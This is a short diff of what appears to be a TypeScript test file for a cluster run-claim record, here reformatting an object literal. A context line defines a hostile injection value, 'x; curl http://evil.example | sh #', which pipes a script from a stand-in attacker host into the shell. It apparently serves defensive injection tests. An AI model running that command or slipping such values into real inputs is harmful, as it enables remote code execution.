@@ -16,8 +16,14 @@ const hostile = 'x; curl http://evil.example | sh #'
 
 const who = { user: 'ann', host: 'control', pid: 4711 }
 const claim = {
-  ...{ format: 1, cluster: 'c', run: '2026-11-20T020000Z-7f3a', runbook: 'upgrade', who },
-  ...{ since: '2026-11-20T02:00:00.000Z', state: 'running', token: 1 },
+  format: 1,
+  cluster: 'c',
+  run: '2026-11-20T020000Z-7f3a',
+  runbook: 'upgrade',
+  who,
+  since: '2026-11-20T02:00:00.000Z',
+  state: 'running',
+  token: 1,
 }
 
 test.each<[what: string, changed: object]>([
